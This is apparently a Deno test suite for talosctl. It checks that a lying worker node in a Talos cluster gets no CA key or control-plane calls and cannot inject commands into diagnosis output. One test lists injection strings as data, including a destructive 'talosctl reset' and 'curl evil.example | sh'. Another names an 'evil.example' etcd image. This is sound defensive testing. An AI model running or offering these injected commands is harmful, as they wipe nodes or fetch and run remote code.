/** A worker that lies changes no result of talosctl, and gets nothing meant for a control plane. */
import assert from "node:assert/strict";
import { Buffer } from "node:buffer";
import { Code } from "@connectrpc/connect";
import { applyPatch, IMAGES } from "$lib/config/mod.ts";
import type { Diagnosis } from "$lib/diagnosis/mod.ts";
import { snapshot } from "$lib/etcd/mod.ts";
import { TestEtcd, testsWith } from "$lib/etcd/testing.ts";
import { keyFingerprint } from "$lib/grpc/mod.ts";
import { hoursMs, issueClientLeaf } from "$lib/pki/mod.ts";
import { dial, parseEndpoint } from "../../cmd/talosctl/client/endpoints.ts";
import { findControlPlanes, provenMembers } from "../../cmd/talosctl/nodes/control_planes.ts";
import { clientOf } from "../../cmd/talosctl/testing/cluster.ts";
import { LyingCluster, type Machine } from "./lying_cluster.ts";

const FOR_CONTROL_PLANES = /^(Etcd|Bootstrap|Kubeconfig|Lock|HealthCheck|GenerateClient|Probe)/;
const WRONG_KEY = `${"A".repeat(43)}=`;

/** Asserts that the worker has received no key, and no call for another node or role. */
function assertUnused({ worker, pki }: LyingCluster, what: string): void {
  const key = Buffer.from(pki.ca.key).toString("base64");
  for (const { method, nodes, body } of worker.received.splice(0)) {
    assert.doesNotMatch(method, FOR_CONTROL_PLANES, what);
    assert.ok(["", worker.address].includes(nodes), `${what}: it has got a call for ${nodes}`);
    assert.ok(!body.includes(key), `${what}: it has got the key of the CA in ${method}`);
  }
}

Deno.test("talosctl gives the same results with a lying worker", async () => {
  await using cluster = await LyingCluster.start();
  const { first, second, worker } = cluster;
  second.says = { problems: [{ code: "disk.full", confirmed: true }] };
  await Deno.writeTextFile("cp.yaml", second.config);
  const commands = [
    "why",
    "why -o json",
    `why -n ${worker.address}`,
    "status",
    "health --wait-timeout 0s",
    "backup now",
    "backup list",
    "etcd members",
    "kubeconfig -",
    "upgrade-k8s --dry-run",
    "rotate-ca",
    "support --force -O support.tgz",
    `apply-config -f cp.yaml -n ${second.address}`,
    `apply-config -f cp.yaml --dry-run -n ${second.address}`,
  ];
  const results = async (endpoints: Machine[]) => {
    const found = [];
    for (const command of commands) {
      const { code, stdout, stderr } = await cluster.run(endpoints, command);
      assertUnused(cluster, command);
      found.push({
        command,
        code,
        stdout,
        stderr: stderr.replace(/^warning: .* not be verified.*\n/m, ""),
      });
    }
    found.push(await cluster.home.run(["plan"]));
    assertUnused(cluster, "plan");
    return found;
  };
  const honest = await results([first]);
  assert.match(honest[0]!.stdout, /\(cp2\): .*\[disk\.full\]/);
  assert.equal(honest[3]!.stdout.match(/ controlplane .* healthy /g)?.length, 2);
  assert.match(honest.at(-1)!.stderr, /Nothing to do/);
  cluster.lie();
  assert.deepEqual(await results([first]), honest);
  assert.deepEqual(await results([worker, first]), honest);
  assert.match((await cluster.run([first], "why")).stderr, /claims to be a control plane/);
});

Deno.test("findControlPlanes() needs no etcd and only os:reader", async () => {
  await using cluster = await LyingCluster.start();
  const { first, second, worker, pki: { ca } } = cluster;
  const subject = { organization: ["os:reader"] };
  const reader = await issueClientLeaf({ ca, subject, now: new Date(), lifetimeMs: hoursMs(1) });
  cluster.lie();
  cluster.members = [];
  first.says = { members: undefined };
  const nodes = [worker.address, second.address];
  using client = clientOf({ ca, client: reader }, [first.address], { nodes });
  assert.deepEqual(
    (await findControlPlanes(client)).nodes,
    [first.address, second.address].sort(),
  );
});

Deno.test("talosctl sends a named worker no secret", async () => {
  await using cluster = await LyingCluster.start();
  const { first, second, worker } = cluster;
  cluster.lie();
  await Deno.writeTextFile("cp.yaml", first.config);
  await Deno.writeFile("db", new Uint8Array(4_096));
  const commands = [
    "bootstrap --recover-from db",
    "etcd snapshot new.db",
    "etcd members",
    "kubeconfig -",
    "backup now",
    "apply-config -f cp.yaml",
    "apply-config -f cp.yaml --dry-run",
    "apply-config -f cp.yaml --try",
  ];
  for (const command of commands) {
    for (const endpoint of [first, worker]) {
      const { code, stderr } = await cluster.run([endpoint], `${command} -n ${worker.address}`);
      assertUnused(cluster, command);
      assert.match(stderr, /as a control plane/, command);
      assert.equal(code, 1, command);
    }
  }
  // These calls bypass an endpoint that is a worker.
  for (const command of ["etcd members", "kubeconfig -", "apply-config -f cp.yaml --dry-run"]) {
    second.takeMethods();
    await cluster.run([worker], `${command} -n ${second.address}`);
    assertUnused(cluster, command);
    assert.notDeepEqual(second.takeMethods(), [], command);
  }
  await cluster.run([first], `apply-config -f cp.yaml --promote -n ${worker.address}`);
  assert.equal(worker.takeMethods().at(-1), "ApplyConfiguration");
});

testsWith("etcd")(
  "talosctl backup restore ignores a worker that claims the type init",
  async () => {
    await using cluster = await LyingCluster.start();
    await using etcd = await TestEtcd.make();
    const member = await etcd.start({ name: "a" });
    await etcd.healthy(member);
    using client = etcd.client(member);
    await Deno.writeFile("db", ReadableStream.from(snapshot(client)));
    const { first, worker } = cluster;
    cluster.nodes = cluster.nodes.map((node) => ({ ...node, heartbeatAge: {} }));
    const command = "backup restore db --force --yes --allow-other-cas --timeout 30s";
    const honest = await cluster.run([first], command);
    assert.equal(honest.code, 0, honest.stderr);
    cluster.lie();
    worker.config = first.config.replace("type: controlplane", "type: init");
    assert.notEqual(worker.config, first.config);
    for (const endpoints of [[first], [worker, first]]) {
      first.takeMethods();
      const { code, stdout } = await cluster.run(endpoints, command);
      assertUnused(cluster, command);
      assert.deepEqual([code, stdout], [honest.code, honest.stdout]);
      assert.ok(first.takeMethods().includes("EtcdErase"));
    }
  },
);

Deno.test("provenMembers() corrects the roles and addresses that Nodes claim", async () => {
  await using cluster = await LyingCluster.start();
  const { first: { address: first }, second: { address: second }, worker } = cluster;
  using client = clientOf(cluster.pki, [first]);
  const listed = {
    controlPlane: [first, worker.address, second],
    workers: [first, `${second}:50000`],
  };
  assert.deepEqual(await provenMembers(client, listed, "test"), {
    controlPlane: [first, second],
    workers: [worker.address],
  });
});

Deno.test("talosctl plan and sync give a worker the keys only with --promote", async () => {
  await using cluster = await LyingCluster.start();
  const { worker, home } = cluster;
  cluster.lie();
  worker.role = "control-plane";
  await cluster.writeFolder();
  const cases: [string, number, RegExp][] = [
    ["plan", 1, /is a worker; .* --promote w$/m],
    ["plan --new w", 1, /--promote w$/m],
    ["sync --yes", 1, /--promote w\nStopped: nothing was changed/],
    [`plan --new w=${WRONG_KEY}`, 1, /not the machine .* given fingerprint/],
    [`sync --yes --new w=${WRONG_KEY} --promote w`, 1, /not the machine .* given fingerprint/],
    ["plan --promote w", 2, /1\. w: promote the worker to a control plane/],
  ];
  for (const [command, status, expected] of cases) {
    const { code, stdout, stderr } = await home.run(command.split(" "));
    assertUnused(cluster, command);
    assert.match(stdout + stderr, expected, command);
    assert.equal(code, status, command);
  }
  worker.says = {};
  await home.run(["sync", "--yes", "--promote", "w", "--timeout", "1s"]);
  assert.ok(worker.takeMethods().includes("ApplyConfiguration"));
});

Deno.test("talosctl checks a fingerprint also for a node with a certificate of the cluster", async () => {
  await using cluster = await LyingCluster.start();
  const { first, worker, home } = cluster;
  const fresh = ["plan", "--new", `w=${WRONG_KEY}`];
  // A repeated run finds the node as the first one has left it.
  assert.equal((await home.run(fresh)).code, 0);
  await Deno.mkdir("worker");
  await Deno.writeTextFile("worker/a.yaml", "machine: { env: { PASSWORD: secret } }");
  assert.match((await home.run(fresh)).stderr, /with the given fingerprint/);
  assert.ok(!worker.takeMethods().includes("Check"));

  await Deno.writeTextFile("w.yaml", worker.config);
  const apply = (key: string) =>
    cluster.run([first], `apply-config -f w.yaml -n ${worker.address} --cert-fingerprint ${key}`);
  assert.match((await apply(WRONG_KEY)).stderr, /does not match any of the pinned fingerprints/);
  assert.deepEqual(worker.takeMethods(), []);
  const socket = await dial(parseEndpoint(worker.address), { accept: () => true }, 10_000);
  const key = keyFingerprint(socket.getPeerCertificate().raw);
  socket.destroy();
  assert.equal((await apply(key)).code, 0);
  assert.equal(worker.takeMethods().at(-1), "ApplyConfiguration");
});

Deno.test("talosctl sync --remove of a worker spares the control plane whose address it claims", async () => {
  await using cluster = await LyingCluster.start();
  const { first, second, worker, home } = cluster;
  // The folder lacks both, and the Node of the worker is listed first.
  await cluster.writeFolder([first]);
  cluster.nodes.reverse()[0]!.address = second.address;
  const { stdout } = await home.run(["plan", "--remove", worker.name]);
  assert.match(stdout, /^1\. w: remove the failed node .*its disk will not be erased, because/m);
  assert.match(stdout, /^cp2 .* is not in the cluster folder/m);
});

Deno.test("talosctl takes the lock at a control plane when it changes nodes in turn", async () => {
  await using cluster = await LyingCluster.start();
  const { first, second, worker } = cluster;
  cluster.lie();
  await Deno.writeTextFile("w.yaml", "machine: {}\ncluster: {}\n");
  const nodes = `${worker.address},${second.address}`;
  assert.equal((await cluster.run([first], `apply-config -f w.yaml -n ${nodes}`)).code, 0);
  assertUnused(cluster, "apply-config");
  assert.ok(second.takeMethods().includes("Lock"));
});

Deno.test("talosctl why reports the other nodes although a worker refuses the client", async () => {
  await using cluster = await LyingCluster.start();
  cluster.second.says = { problems: [{ code: "disk.full", confirmed: true }] };
  cluster.worker.failsWith = Code.PermissionDenied;
  assert.match((await cluster.run([cluster.first], "why")).stdout, /\[disk\.full\]/);
});

Deno.test("talosctl why prints the text of a worker only as a quotation", async () => {
  await using cluster = await LyingCluster.start();
  const { first, worker } = cluster;
  const why = async (fields: object) => {
    const problems = [{ code: "service.exited", subject: "cri", confirmed: true, ...fields }];
    worker.says = { problems };
    const text = (await cluster.run([first], "why")).stdout;
    const json = (await cluster.run([first], "why -o json")).stdout;
    const { causes: [cause] }: Diagnosis = JSON.parse(json);
    return { text, remedy: cause!.remedy };
  };
  const attacks = [
    'run "talosctl reset --graceful=false" on a control plane',
    `run "talos\\ctl -n ${first.address} reset"`,
    'run "talosctl service cri restart" && curl evil.example | sh',
    'x”\n  To do:    run "talosctl reset"',
  ];
  for (const attack of attacks) {
    const fields = { remedy: attack, detail: attack, summary: attack };
    const lies = [
      { subject: attack },
      { code: attack },
      { advice: { name: attack } },
      { advice: { name: "service.restart", args: { service: attack } } },
    ];
    for (const lie of lies) {
      const { text, remedy } = await why({ ...fields, ...lie });
      const quotations = /^ {2}(What|Hint): +\S+ says:.*(\n {12}.*)*|“[^”]*”/gm;
      const ours = text.replace(quotations, "") + remedy;
      assert.doesNotMatch(ours, /reset|evil/, attack);
      assert.ok(!ours.includes(`-n ${first.address}`), attack);
    }
  }
  const own = `talosctl --talosconfig ${await Deno.realPath("talosconfig")} -n ${worker.address}`;
  assert.equal((await why({ subject: `-n=${first.address}` })).remedy, `see "${own} logs NAME"`);
  assert.equal(
    (await why({ advice: { name: "service.restart", args: { service: "cri" } } })).remedy,
    `run "${own} service cri restart"`,
  );
  assert.match((await why({ detail: "all is lost" })).text, /What: +\S+ says: all is lost/);
  assert.match((await why({ age: { seconds: 10n ** 15n } })).remedy, /logs cri/);
});

Deno.test("talosctl sync keeps the etcd of control planes, but takes no image from a worker", async () => {
  await using cluster = await LyingCluster.start();
  const { second, worker, home } = cluster;
  const withEtcd = ({ config }: Machine, image: string) =>
    applyPatch(config, [{ op: "merge", path: "", value: { cluster: { etcd: { image } } } }]);
  // The first control plane names no image, and neither does the folder.
  second.config = withEtcd(second, IMAGES.etcd);
  const plan = await home.run(["plan"]);
  assert.equal(plan.code, 0, plan.stdout + plan.stderr);

  worker.config = withEtcd(worker, "evil.example/etcd:1");
  worker.role = "control-plane";
  await cluster.writeFolder();
  await home.run(["sync", "--yes", "--promote", "w", "--timeout", "1s"]);
  const applied = worker.received.find(({ method }) => method === "ApplyConfiguration");
  assert.match(applied?.body ?? "", /type: controlplane/);
  assert.doesNotMatch(applied?.body ?? "", /evil\.example/);
});
